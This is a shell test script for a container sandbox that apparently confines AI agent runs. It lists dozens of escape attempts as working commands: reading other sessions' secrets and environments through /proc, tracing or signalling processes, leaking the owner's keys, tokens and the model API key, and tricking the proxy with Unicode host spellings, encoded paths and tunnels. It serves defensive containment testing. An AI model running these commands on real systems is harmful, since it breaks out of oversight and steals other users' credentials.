# The hostile program's attempts. Each command succeeds only if it escapes. The variables in capitals name decoys
# that escape.go has made, and every address is on this machine.
#
# "confined" marks what the container must stop, so it must succeed without one. "guarded" marks what must fail
# in a container, but can also fail elsewhere. "control" marks what must always work, and "offered" what must
# work in a container.
attempt() {
	case "$SANDBOX $1" in "none guarded" | "none offered") return ;; esac
	if (eval "$3") >/dev/null 2>&1 </dev/null; then echo "$1|yes|$2"; else echo "$1|no|$2"; fi
}
py() { python3 -c "import ctypes, os, resource; from socket import *; setdefaulttimeout(5); libc = ctypes.CDLL(None); $1"; }
get() { curl --silent --fail --max-time 20 "$@"; }
model() { get -H "x-api-key: $ANTHROPIC_API_KEY" "$ANTHROPIC_BASE_URL/v1/messages" -d "$@"; }
proxy=${ANTHROPIC_BASE_URL%/*}
# raw sends a request line to the proxy, with the turn's secret.
raw() {
	py "s = create_connection(('127.0.0.1', ${proxy##*:}))
s.sendall('$1 HTTP/1.1\r\nHost: x\r\nAuthorization: Bearer $ANTHROPIC_API_KEY\r\n\r\n'.encode())
assert b' 200 ' in s.recv(20)"
}
# A process's ID means nothing in another container, so each is found by its command line.
victim=$(pgrep -f "VICTIM_PROXY=%s" || echo 4194303)
harness=$(pgrep -f "agent run .*$DATA" || echo 4194303)

attempt control "write and run its own file" 'echo true >own && chmod +x own && ./own'
attempt control "use its own server" 'py "s = create_server((\"127.0.0.1\", 0)); create_connection(s.getsockname())"'
attempt control "reach an allowed port with plain TCP" 'py "create_connection((\"127.0.0.1\", $ALLOWED))"; get localhost:$ALLOWED'
attempt control "open a tunnel through the owner's proxy" 'raw "CONNECT $COMPANY:443"'
attempt control "reach the model" 'model {}'
attempt control "clone a submodule by its real URL" 'git init parent && cd parent && git submodule add $CLONE child &&
	git commit -m Add && git clone --recurse-submodules . ../copy && test -e ../copy/child/.git'

attempt offered "listen on another thread's port" 'py "create_server((\"127.0.0.1\", $VICTIM_PORT))"'
attempt offered "use a pseudoterminal" 'script -qec true /dev/null'
attempt offered "reach the company's host with curl" 'get https://$COMPANY'
attempt offered "reach it with Node.js" 'node -e "fetch(\"https://$COMPANY\")"'
attempt offered "reach it with Python" 'py "import urllib.request as r; r.urlopen(\"https://$COMPANY\")"'
attempt offered "reach it with Java" 'echo "class G { public static void main(String[] a) throws Exception {
	new java.net.URL(a[0]).openStream(); } }" >G.java && java G.java https://$COMPANY'

attempt confined "list the threads" 'ls $DATA'
attempt confined "make another thread look old" 'touch -d 2001-01-01 $(ls $DATA/*/state.json | head -1) && touch $DATA/*/state.json'
attempt confined "read another thread's file" 'cat $VICTIM/secret'
attempt confined "read it through a link" 'ln -s $VICTIM/secret soft && cat soft'
attempt confined "read it through a hard link" 'ln $VICTIM/secret hard'
attempt confined "read it through /proc" 'cat /proc/$victim/cwd/secret'
attempt confined "write in another thread" 'echo >$VICTIM/planted'
attempt confined "truncate another thread's file" 'py "os.truncate(\"$VICTIM/secret\", 1)"'
attempt confined "watch another thread" 'py "assert libc.inotify_add_watch(libc.inotify_init(), b\"$VICTIM\", 256) > 0"'
attempt confined "take another thread's file" 'mv $VICTIM/secret taken'
attempt confined "change a record of channels" 'ls $DATA/*/state.json && for f in $DATA/*/state.json; do echo >>$f; done'
attempt confined "read another thread's environment" 'cat /proc/$victim/environ'
attempt confined "read another thread's command line" 'cat /proc/$victim/cmdline'
attempt confined "signal another thread" 'kill -CONT $victim'
attempt confined "limit another thread" 'py "resource.prlimit($victim, resource.RLIMIT_CORE, (0, 0))"'
attempt confined "trace another thread" 'py "assert libc.ptrace(0x4206, $victim, 0, 0) == 0"'
attempt confined "signal the harness" 'kill -CONT $harness'
attempt confined "connect to another thread's proxy" 'curl --silent $VICTIM_PROXY'
attempt confined "connect to another thread's server" 'py "create_connection((\"127.0.0.1\", $VICTIM_PORT))"'
attempt confined "connect to a Unix socket" 'py "socket(AF_UNIX).connect(\"$OWNER/socket\")"'
attempt confined "connect to an abstract socket" 'py "socket(AF_UNIX).connect(chr(0) + \"$OWNER\")"'
attempt confined "use another thread's shared memory" 'py "m = libc.shmget($VICTIM_PORT, 1, 0); assert m >= 0; libc.shmctl(m, 0, 0)"'
attempt confined "list the owner's home" 'ls $OWNER'
attempt confined "read the owner's key" 'cat $OWNER/key'
attempt confined "make the owner's key public" 'chmod 644 $OWNER/key'
attempt confined "make it public through a link" 'ln -s $OWNER/key mode && chmod 644 mode'
attempt confined "write the owner's profile" 'echo >$OWNER/.profile'
attempt confined "read the runner's token file" 'cat $OWNER/token'
attempt confined "connect to a forbidden port" 'get http://127.0.0.1:$FORBIDDEN'
attempt confined "connect to the machine's address" 'get --max-time 5 $EXTERNAL'
attempt confined "use TCP Fast Open" 'py "s = socket(); s.settimeout(None); s.sendto(b\"x\", MSG_FASTOPEN, (\"127.0.0.1\", $FORBIDDEN))"'
attempt confined "send UDP" 'py "s = socket(AF_INET, SOCK_DGRAM); s.sendto(b\"x\", (\"127.0.0.1\", $UDP)); s.recv(1)"'

attempt guarded "be root, or have a capability" 'test $(id -u) = 0 || grep "^Cap.*[1-9a-f]" /proc/self/status | cut -f2 | grep "[1-9a-f]"'
attempt guarded "write to the image" 'echo >/usr/local/bin/planted || echo >>/etc/hosts || echo >>/dev/termination-log'
attempt guarded "create a user namespace" 'unshare --user true'
# reaches makes a system call, given its numbers on amd64 and arm64, and succeeds unless a filter refuses it.
reaches() {
	py "libc = ctypes.CDLL(None, use_errno=True); libc.syscall($1 if os.uname().machine == 'x86_64' else $2, $3, 0, 0, 0, 0)
assert ctypes.get_errno() not in (1, 38)"
}
attempt guarded "use bpf" 'reaches 321 280 -1'
attempt guarded "use perf_event_open" 'reaches 298 241 0'
attempt guarded "use userfaultfd" 'reaches 323 282 1'
attempt guarded "use io_uring" 'py "assert libc.syscall(425, 1, ctypes.create_string_buffer(120)) >= 0"'
attempt guarded "use the engine's socket or token" 'ls /var/run/docker.sock || ls /var/run/secrets/kubernetes.io'
attempt guarded "reach the Kubernetes API" 'py "create_connection((os.environ[\"KUBERNETES_SERVICE_HOST\"], 443))"'
attempt guarded "take over the helper's streams" 'for pid in $(pgrep apiary-turn); do py "open(\"/proc/$pid/fd/1\", \"w\")" && exit; done; false'
attempt guarded "open the helper's memory" 'for pid in $(pgrep apiary-turn); do py "open(\"/proc/$pid/mem\")" && exit; done; false'
attempt guarded "use Multipath TCP" 'py "socket(AF_INET, SOCK_STREAM, 262).connect((\"127.0.0.1\", $FORBIDDEN))"'
attempt guarded "look up a forbidden host" 'getent hosts forbidden.example.com'

attempt guarded "inherit the runner's token" 'printenv APIARY_TOKEN'
attempt guarded "inherit the owner's variables" 'printenv CLOUD_PASSWORD'
attempt guarded "inherit the password of the owner's proxy" 'env | grep "proxy[-]password"'
attempt guarded "find the model's key" 'env | grep "scripted[-]model" || grep -r "scripted[-]model" $HOME'
attempt guarded "have the provider quote the key" \
	'curl -d {} -H "Quote: 1" -H "x-api-key: $ANTHROPIC_API_KEY" $ANTHROPIC_BASE_URL/v1/messages | grep "scripted[-]model"'
attempt guarded "send the key to an allowed host" \
	'curl -d {} -H "x-api-key: $ANTHROPIC_API_KEY" localhost:$ALLOWED/anthropic/v1/messages | grep "scripted[-]model"'
attempt guarded "use the provider's files" 'get -d {} -H "x-api-key: $ANTHROPIC_API_KEY" $ANTHROPIC_BASE_URL/v1/files'
attempt guarded "have the provider call an MCP server" 'model "{\"mcp_servers\": [{\"url\": \"$EXTERNAL\"}]}"'
attempt guarded "have it fetch a page" 'model "{\"tools\": [{\"type\": \"web_fetch_20250910\"}]}"'
attempt guarded "have it fetch an image" 'model "{\"messages\": [{\"content\": [{\"source\": {\"url\": \"$EXTERNAL\"}}]}]}"'
attempt guarded "choose a model that searches the web" 'model "{\"model\": \"perplexity/sonar\"}"'
attempt guarded "reach another site at an allowed address" 'get -k --connect-to ::$COMPANY: https://other.example'
attempt guarded "use the model without the turn's secret" 'get -d {} $ANTHROPIC_BASE_URL/v1/messages'
attempt guarded "use the proxy without the turn's secret" 'get --proxy $proxy https://$COMPANY'
attempt guarded "proxy to a forbidden host" 'raw "GET http://127.0.0.1:$FORBIDDEN/"'
attempt guarded "tunnel to a forbidden host" 'raw "CONNECT 127.0.0.1:$FORBIDDEN"'
attempt guarded "spell a host with a letter that folds to i" 'raw "CONNECT gİt.example.com:443" || raw "GET http://gİt.example.com:443/"'
attempt guarded "escape a dot in a path" 'raw "GET /git/%2e%2e/.well-known/nostr.json?name=_"'
attempt confined "call the relay's other routes" \
	'raw "GET /git/../.well-known/nostr.json?name=_" || get "${CLONE%/git/*}/.well-known/nostr.json?name=_"'
